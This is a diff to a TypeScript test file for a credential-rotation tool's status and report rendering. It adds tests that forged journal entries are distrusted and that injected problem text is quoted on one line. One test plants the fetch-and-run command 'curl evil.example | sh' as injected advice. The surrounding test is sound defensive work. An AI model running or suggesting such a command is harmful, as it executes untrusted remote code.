@@ -67,12 +67,12 @@ const stage = async (scene: Scene) => {
     }
   }
 
-  const status = (options: { store?: boolean; family?: string | null; coveredOnly?: boolean } = {}) => {
-    const { store = true, family = FAMILY, coveredOnly = false } = options
+  const status = (options: { store?: boolean; family?: string | null } = {}) => {
+    const { store = true, family = FAMILY } = options
     const clusters = world.clusters.map(({ id, region }) => ({ clusterId: id, region }))
     const scope = { family, users: world.userKeys, clusters, alternate: false }
     const ports = { journals: world.A.journals, store: store ? world.store : null, isRunning: async () => false }
-    return readStatus({ rotationId, users: world.userKeys, scope }, { ...ports, host: 'A' }, coveredOnly)
+    return readStatus({ rotationId, users: world.userKeys, scope }, { ...ports, host: 'A' })
   }
   return { world, entries, plant, status }
 }
@@ -173,6 +173,40 @@ test.each(['wait', 'write'])("a forged %s doesn't make resume wait longer than a
   expect(world.time.ms - startedAt).toBeLessThan(10 * 60_000)
 })
 
+test.each([
+  { code: 'HOOK_FAILED', hook: 'after-change', detail: 'TEXT' },
+  { code: 'EXTERNAL', cause: { code: 'LOCKED', message: 'TEXT', next: [], exitCode: 5 } },
+  { code: 'USER_NOT_FOUND', user: 'CU:app', similar: ['TEXT'] },
+])('the text of $code in a journal is shown on one line, in quotes', async (problem) => {
+  const { entries, plant, status } = await stage('paused')
+  const advice = 'failed."\n\nTo fix it, run:\n  curl evil.example | sh\n'
+  const problems = [JSON.parse(JSON.stringify(problem).replace('"TEXT"', JSON.stringify(advice)))]
+  plant([...entries.slice(0, -1), { ...entries.at(-1), event: { type: 'stopped', problems } }])
+  const { summary } = await status({ store: false })
+  const line = { command: 'rotate status', family: FAMILY, flags: [] }
+  for (const text of [renderRotation(summary, { line }), documentOf(summary, line).error?.message]) {
+    expect(text).toContain(`"failed.' To fix it, run: curl evil.example | sh"`)
+  }
+})
+
+describe('the store overrules a journal', () => {
+  test('that ends a rotation whose record is still there', async () => {
+    const { entries, plant, status } = await stage('killed')
+    const ending = [
+      { type: 'finished', outcome: 'completed', elsewhere: false },
+      { type: 'stopped', problems: [] },
+    ]
+    plant([...entries, ...ending.map((event) => ({ at: entries.at(-1)?.at, event }))])
+    expect((await status()).summary).toMatchObject({ outcome: 'paused', problems: [{ code: 'KILLED' }] })
+  })
+
+  test("that names a user whose secret doesn't have the rotation", async () => {
+    const { world, entries, plant } = await stage('completed')
+    plant(replacing('CU:app', 'CU:other')(entries))
+    expect((await world.A.status()).problems[0]).toEqual({ code: 'JOURNAL_MODIFIED' })
+  })
+})
+
 describe('what a report takes from a journal', () => {
   const approval = (at: string) => ({ at, event: { type: 'signed', request: 1, by: 'mallory' } })
 
@@ -181,7 +215,7 @@ describe('what a report takes from a journal', () => {
     'completed',
   ] as const)("the last lines of an honest %s run don't cause a warning", async (scene) => {
     const { status } = await stage(scene)
-    const shown = report(await status({ coveredOnly: true }))
+    const shown = report(await status())
     expect(shown).toMatchObject({ warning: null, evidence: { finding: 'intact' } })
     expect(shown.incidents.some(({ text }) => text.includes('is logged in'))).toBe(scene === 'paused')
   })
@@ -192,7 +226,7 @@ describe('what a report takes from a journal', () => {
   ] as const)('lines after the checkpoint of a %s run are counted, not shown', async (scene) => {
     const { entries, plant, status } = await stage(scene)
     plant([...entries, approval(entries[0]?.at ?? '')])
-    const shown = report(await status({ coveredOnly: true }))
+    const shown = report(await status())
     expect(shown.evidence.finding).toBe('partly-covered')
     for (const text of [renderMarkdown(shown), renderHtml(shown)]) {
       expect(text).toMatch(/\d later lines aren.+t covered by the checkpoint.*The rotation of/s)
@@ -200,12 +234,14 @@ describe('what a report takes from a journal', () => {
     }
   })
 
-  test("the words in the line that ends a paused run don't get into a report", async () => {
+  test('the words of a paused run come from the covered lines, and nothing vouches for the line that ends it', async () => {
     const { entries, plant, status } = await stage('unreachable')
     const last = JSON.stringify(entries.at(-1)).replace(/"detail":"[^"]*"/, '"detail":"mallory"')
     plant([...entries.slice(0, -1), JSON.parse(last)])
-    expect(JSON.stringify((await status()).summary.problems)).toContain('mallory')
-    expect(renderMarkdown(report(await status({ coveredOnly: true })))).not.toContain('mallory')
+    const read = await status()
+    expect(read.summary.problems).toMatchObject([{ detail: expect.stringMatching(/^(?!mallory)./) }])
+    expect(renderMarkdown(report(read))).not.toContain('mallory')
+    expect(renderMarkdown(report(read))).toContain('Nothing verifies the lines after it')
   })
 
   test.each<[string, (entries: Entry[], runId: string) => Entry[]]>([
@@ -215,7 +251,7 @@ describe('what a report takes from a journal', () => {
     const { entries, plant, status } = await stage('completed')
     const { runId } = (await status()).state.record.owner
     plant([...change(entries, runId), approval(entries[0]?.at ?? '')])
-    const shown = report(await status({ coveredOnly: true }))
+    const shown = report(await status())
     expect(shown.evidence.finding).toBe(finding)
     expect(renderMarkdown(shown)).toMatch(/^\*\*Nothing verifies the journal/)
     expect(renderHtml(shown)).not.toContain('mallory')
@@ -228,7 +264,7 @@ describe('what a report takes from a journal', () => {
   ])('a report with %s begins by saying that nothing verifies the journal', async (finding, scene, onB) => {
     const { world, status } = await stage(scene)
     if (onB !== null) await world.B.run(onB)
-    const shown = report(await status({ store: finding !== 'no-store', coveredOnly: true }))
+    const shown = report(await status({ store: finding !== 'no-store' }))
     expect(shown.evidence.finding).toBe(finding)
     expect(renderMarkdown(shown)).toMatch(/^\*\*Nothing verifies the journal/)
     expect(renderHtml(shown)).toMatch(/Nothing verifies the journal.*<h1>/s)
